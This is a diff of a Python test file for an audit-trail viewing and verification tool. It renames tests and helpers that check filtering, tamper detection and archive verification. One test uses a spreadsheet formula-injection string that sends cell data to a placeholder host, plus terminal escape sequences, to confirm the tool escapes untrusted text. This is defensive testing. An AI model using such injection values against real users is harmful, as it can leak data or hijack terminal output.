@@ -31,9 +31,9 @@ from tests.simulators.audit_trails import (
     make_user_claims,
     write_audit_file,
 )
-from tests.simulators.parties import FIXED_NOW_MS, Parties, make_quorum_rule, module, person
+from tests.simulators.parties import FIXED_NOW_MS, Parties, make_module_identity, make_person, make_quorum_rule
 
-ADA = person("ada")
+ADA = make_person("ada")
 PARTIES = Parties([ADA], ("module-1", "module-2"), QuorumRules(make_quorum_rule(1, ADA)))
 DOMAIN = PARTIES.state.domain.hex()
 
@@ -77,12 +77,12 @@ class Shell:
         printed = self._printed.readouterr()
         return printed.err if ending else printed.out
 
-    def shown(self, *arguments: str) -> list[int]:
+    def list_shown_requests(self, *arguments: str) -> list[int]:
         """Return the numbers of the printed requests."""
         lines = self("show", "--json", *arguments).splitlines()
         return [int(json.loads(line)["requestID"].replace("-", ""), 16) for line in lines]
 
-    def verified(self, *arguments: str) -> list[dict[str, Any]]:
+    def verify_trails(self, *arguments: str) -> list[dict[str, Any]]:
         """Return the report on each trail."""
         found: list[dict[str, Any]] = json.loads(self("verify", "--json", *arguments))
         return found
@@ -94,9 +94,9 @@ def shell(data: Path, capsys: pytest.CaptureFixture[str]) -> Shell:
     return Shell(data, capsys)
 
 
-def test_uses_of_all_modules_are_shown_in_order(shell: Shell) -> None:
+def test_audit_records_of_all_modules_are_shown_in_order(shell: Shell) -> None:
     """Each line has time, operation, principal, keys, result and request id."""
-    assert shell.shown() == [1, 2, 3, 4, 5, 6]
+    assert shell.list_shown_requests() == [1, 2, 3, 4, 5, 6]
     lines = shell("show").splitlines()
     assert lines[1] == (
         f"2027-01-15T08:00:02+00:00 Encrypt arn:aws:iam::{ACCOUNT}:root {KEY_ARN},{OTHER_KEY_ARN} ok "
@@ -105,16 +105,20 @@ def test_uses_of_all_modules_are_shown_in_order(shell: Shell) -> None:
     assert lines[2].split()[3:5] == ["-", "AccessDeniedException"]
 
 
-def test_what_is_looked_for_is_shown_alone(shell: Shell) -> None:
+def test_filters_show_only_matching_records(shell: Shell) -> None:
     """Each option selects; two options must both match."""
-    assert shell.shown("--key", OTHER_KEY_ARN) == [2]
-    assert shell.shown("--principal", "role/app") == [6]
-    assert shell.shown("--operation", "Decrypt", "--failed") == [3]
-    assert shell.shown("--request", "00000000-0000-0000-0000-000000000004") == [4]
-    assert shell.shown("--since", "2027-01-15T08:00:03", "--until", "2027-01-15T09:00:05+01:00") == [3, 4, 5]
+    assert shell.list_shown_requests("--key", OTHER_KEY_ARN) == [2]
+    assert shell.list_shown_requests("--principal", "role/app") == [6]
+    assert shell.list_shown_requests("--operation", "Decrypt", "--failed") == [3]
+    assert shell.list_shown_requests("--request", "00000000-0000-0000-0000-000000000004") == [4]
+    assert shell.list_shown_requests("--since", "2027-01-15T08:00:03", "--until", "2027-01-15T09:00:05+01:00") == [
+        3,
+        4,
+        5,
+    ]
 
 
-def test_times_are_moments_or_spans_before_now() -> None:
+def test_time_filters_accept_timestamps_or_durations_before_now() -> None:
     """Times are in UTC by default."""
     options = AuditFilterOptions(
         key="", principal="", operation="", request="", since="2h", until="2027-01-15T09:00+01:00", failed=False
@@ -133,12 +137,12 @@ def test_times_are_moments_or_spans_before_now() -> None:
         ("--since", "yesterday"),
     ],
 )
-def test_what_no_use_can_be_like_is_a_wrong_usage(shell: Shell, arguments: tuple[str, str]) -> None:
+def test_a_filter_that_can_never_match_is_a_usage_error(shell: Shell, arguments: tuple[str, str]) -> None:
     """A mistyped name is not mistaken for one without uses."""
     assert arguments[1] in shell("show", *arguments, ending=ExitStatus.USAGE)
 
 
-def test_what_could_drive_a_terminal_is_shown_as_text(shell: Shell, tmp_path: Path) -> None:
+def test_terminal_control_characters_are_escaped(shell: Shell, tmp_path: Path) -> None:
     """A trail from elsewhere may contain any text."""
     write_audit_file(tmp_path / "copy", make_audit_block(1, keys=("\x1b[2J",)))
     assert "\\u001b[2J" in shell("show", "--trail", str(tmp_path / "copy"))
@@ -147,7 +151,7 @@ def test_what_could_drive_a_terminal_is_shown_as_text(shell: Shell, tmp_path: Pa
 
 
 @pytest.mark.parametrize("service", ['=HYPERLINK("https://x.example/?"&A1;"open")', "\x1b]0;title\x07\x1b[2J", "[/x]"])
-def test_usage_shows_the_text_of_others_as_text(
+def test_the_usage_report_escapes_untrusted_text(
     tmp_path: Path, capsys: pytest.CaptureFixture[str], service: str
 ) -> None:
     """The authentication service says which service acted for a caller."""
@@ -166,12 +170,12 @@ def test_usage_shows_the_text_of_others_as_text(
     assert json.loads(printed["--json"])[0]["service"] == service
 
 
-def test_a_whole_trail_is_proven(shell: Shell) -> None:
+def test_an_intact_audit_trail_passes_verification(shell: Shell) -> None:
     """Digests, signatures and membership are verified."""
-    first, second = shell.verified()
+    first, second = shell.verify_trails()
     assert first == {
         "trail": "module-1",
-        "module": module("module-1").id.hex(),
+        "module": make_module_identity("module-1").id.hex(),
         "first_part": 1,
         "last_part": 2,
         "uses": 4,
@@ -194,9 +198,9 @@ def test_a_module_that_did_nothing_has_no_trail(shell: Shell, data: Path) -> Non
     assert "module-2: no records yet" in shell("verify")
 
 
-def test_an_end_that_was_cut_off_is_seen_by_a_head(shell: Shell, data: Path) -> None:
+def test_a_truncated_trail_is_detected_with_a_recorded_head_digest(shell: Shell, data: Path) -> None:
     """The remaining trail is valid. Only a recorded head shows that its end is missing."""
-    head = shell.verified()[0]["head"]
+    head = shell.verify_trails()[0]["head"]
     shell("verify", "--head", head)
     (data / "module-1" / "audit" / "2.log").unlink()
     shell("verify")
@@ -204,19 +208,19 @@ def test_an_end_that_was_cut_off_is_seen_by_a_head(shell: Shell, data: Path) -> 
     assert "not a valid digest for --head" in shell("verify", "--head", head[1:], ending=ExitStatus.USAGE)
 
 
-def test_parts_that_are_kept_elsewhere_are_proven_there(shell: Shell, data: Path, tmp_path: Path) -> None:
+def test_audit_files_in_another_directory_can_be_verified(shell: Shell, data: Path, tmp_path: Path) -> None:
     """Older parts may be elsewhere. With the domain's documents, membership is verified too."""
     (tmp_path / "copy").mkdir()
     (data / "module-1" / "audit" / "1.log").rename(tmp_path / "copy" / "1.log")
     assert shell("verify").startswith("module-1: part 2, uses 3 to 4, signed up to 4\n")
-    (copy,) = shell.verified("--trail", str(tmp_path / "copy"))
-    assert (copy["module"], copy["last_part"]) == (module("module-1").id.hex(), 1)
+    (copy,) = shell.verify_trails("--trail", str(tmp_path / "copy"))
+    assert (copy["module"], copy["last_part"]) == (make_module_identity("module-1").id.hex(), 1)
     documents = ("--domain-directory", str(data / "domain"), "--domain", DOMAIN)
-    assert shell.verified("--trail", str(tmp_path / "copy"), *documents) == [copy]
-    assert shell.shown("--trail", str(tmp_path / "copy")) == [1, 3]
+    assert shell.verify_trails("--trail", str(tmp_path / "copy"), *documents) == [copy]
+    assert shell.list_shown_requests("--trail", str(tmp_path / "copy")) == [1, 3]
 
 
-def changed(place: bytes) -> Callable[..., None]:
+def make_byte_changer(place: bytes) -> Callable[..., None]:
     """Return a function that changes a byte in the first part of a trail."""
 
     def change(directory: Path, name: str = "1.log") -> None:
@@ -227,46 +231,49 @@ def changed(place: bytes) -> Callable[..., None]:
     return change
 
 
-def forged(directory: Path) -> None:
+def substitute_other_trail(directory: Path) -> None:
     """Replace a module's trail by that of another module."""
     for path in directory.iterdir():
         path.unlink()
     write_audit_file(directory, make_audit_block(1), by="module-2")
 
 
-def unfinished(directory: Path) -> None:
+def truncate_last_block(directory: Path) -> None:
     """Truncate the newest part within its last block."""
     content = (directory / "2.log").read_bytes()
     (directory / "2.log").write_bytes(content[:-1000])
 
 
-def without_a_part(directory: Path) -> None:
+def remove_middle_file(directory: Path) -> None:
     """Remove a part in the middle."""
     write_audit_file(directory, make_audit_block(7))
     (directory / "2.log").unlink()
 
 
-def emptied(directory: Path) -> None:
+def empty_first_file(directory: Path) -> None:
     """Empty the first part."""
     (directory / "1.log").write_bytes(b"")
 
 
-BROKEN: dict[str, tuple[Callable[[Path], None], str]] = {
+BROKEN_TRAIL_CASES: dict[str, tuple[Callable[[Path], None], str]] = {
     "a change is told where it is": (
-        changed((3).to_bytes(16, "big")),
+        make_byte_changer((3).to_bytes(16, "big")),
         "module-1 is broken in part 1 after use 1: part 2 does not go on where part 1 ends",
     ),
-    "a part is missing": (without_a_part, "in part 1 after use 2: part 3 follows part 1: others are missing"),
-    "the trail is another module's": (forged, "signed by another process than the domain lists"),
-    "the end is no whole block": (unfinished, "in part 2 after use 4: what follows was changed, or the module died"),
-    "a file is no part": (emptied, "in part 1 after use 0: not a part"),
+    "a part is missing": (remove_middle_file, "in part 1 after use 2: part 3 follows part 1: others are missing"),
+    "the trail is another module's": (substitute_other_trail, "signed by another process than the domain lists"),
+    "the end is no whole block": (
+        truncate_last_block,
+        "in part 2 after use 4: what follows was changed, or the module died",
+    ),
+    "a file is no part": (empty_first_file, "in part 1 after use 0: not a part"),
 }
 
 
-@pytest.mark.parametrize("sentence", BROKEN)
-def test_a_broken_trail_is_told(shell: Shell, data: Path, sentence: str) -> None:
+@pytest.mark.parametrize("sentence", BROKEN_TRAIL_CASES)
+def test_a_broken_audit_trail_is_reported(shell: Shell, data: Path, sentence: str) -> None:
     """The error names the place, and the other module's trail is still read."""
-    harm, expected = BROKEN[sentence]
+    harm, expected = BROKEN_TRAIL_CASES[sentence]
     harm(data / "module-1" / "audit")
     told = shell("verify", ending=ExitStatus.FAILED)
     assert expected in told
@@ -286,7 +293,7 @@ def test_a_block_that_is_being_written_is_waited_for(data: Path) -> None:
     assert (trail.problem, trail.reader.signed) == ("", 2)
 
 
-def test_parts_from_before_are_not_read(data: Path) -> None:
+def test_audit_files_before_the_start_time_are_not_read(data: Path) -> None:
     """Showing the last hour does not read the trails of years."""
     directory = data / "module-1" / "audit"
     write_audit_file(directory, make_audit_block(7))
@@ -307,7 +314,7 @@ def archive(data: Path, tmp_path: Path) -> Path:
     """Return an archive with both parts of module-1, of which only the newest is left on its disk, and other trails."""
     archive = tmp_path / "archive"
     archive.mkdir()
-    stored, first = open_archive(str(archive)), module("module-1").id.hex()
+    stored, first = open_archive(str(archive)), make_module_identity("module-1").id.hex()
     for number in (1, 2):
         stored.store(first, number, (data / "module-1" / "audit" / f"{number}.log").read_bytes())
     (data / "module-1" / "audit" / "1.log").unlink()
@@ -316,37 +323,39 @@ def archive(data: Path, tmp_path: Path) -> Path:
     return archive
 
 
-def test_what_left_the_disk_is_read_in_the_archive(shell: Shell, archive: Path) -> None:
+def test_audit_files_removed_from_the_disk_are_read_from_the_archive(shell: Shell, archive: Path) -> None:
     """The part that stayed continues the archived ones. Trails of other modules, or of other times, are kept apart."""
     assert "before part 1, which must be in an archive" in shell("verify")
-    first, second, restored = shell.verified("--archive", str(archive))
+    first, second, restored = shell.verify_trails("--archive", str(archive))
     assert [(one["trail"], one["uses"], one["last_part"]) for one in (first, second, restored)] == [
         ("module-1", 4, 2),
         ("module-2", 2, 1),
-        (f"{module('module-1').id.hex()}-2", 1, 1),
+        (f"{make_module_identity('module-1').id.hex()}-2", 1, 1),
     ]
     assert "before" not in shell("verify", "--archive", str(archive))
-    assert shell.shown("--archive", str(archive)) == [1, 2, 3, 4, 5, 6, 8]
-    assert shell.shown("--archive", str(archive), "--since", "2027-01-15T08:00:07") == [8]
+    assert shell.list_shown_requests("--archive", str(archive)) == [1, 2, 3, 4, 5, 6, 8]
+    assert shell.list_shown_requests("--archive", str(archive), "--since", "2027-01-15T08:00:07") == [8]
 
 
-def test_an_archive_is_proven_without_the_service(
+def test_an_archive_is_verified_without_the_service(
     archive: Path, data: Path, tmp_path: Path, capsys: pytest.CaptureFixture[str]
 ) -> None:
     """On any host; with the domain's documents, the signers are verified too."""
     elsewhere = Shell(tmp_path / "nowhere", capsys)
     documents = ("--domain-directory", str(data / "domain"), "--domain", DOMAIN)
     for arguments in ((), documents):
-        whole, restored = elsewhere.verified("--archive", str(archive), *arguments)
+        whole, restored = elsewhere.verify_trails("--archive", str(archive), *arguments)
         assert (whole["uses"], whole["signed"], restored["uses"]) == (4, 4, 1)
-    changed((3).to_bytes(16, "big"))(archive / module("module-1").id.hex(), format_audit_file_name(1))
+    make_byte_changer((3).to_bytes(16, "big"))(
+        archive / make_module_identity("module-1").id.hex(), format_audit_file_name(1)
+    )
     told = elsewhere("verify", "--archive", str(archive), ending=ExitStatus.FAILED)
     assert "is broken in part 1 after use 1: part 2 does not go on where part 1 ends" in told
     assert "nowhere" in elsewhere("verify", "--archive", "nowhere", ending=ExitStatus.NOT_FOUND)
 
 
 @pytest.mark.slow
-def test_who_has_seen_enough_is_told_nothing(tmp_path: Path) -> None:
+def test_a_closed_output_pipe_ends_the_command_without_an_error(tmp_path: Path) -> None:
     """The command ends without an error, as with ``head``."""
     block = make_audit_block(1)
     write_audit_file(tmp_path, replace(block, uses=block.uses * 2000))
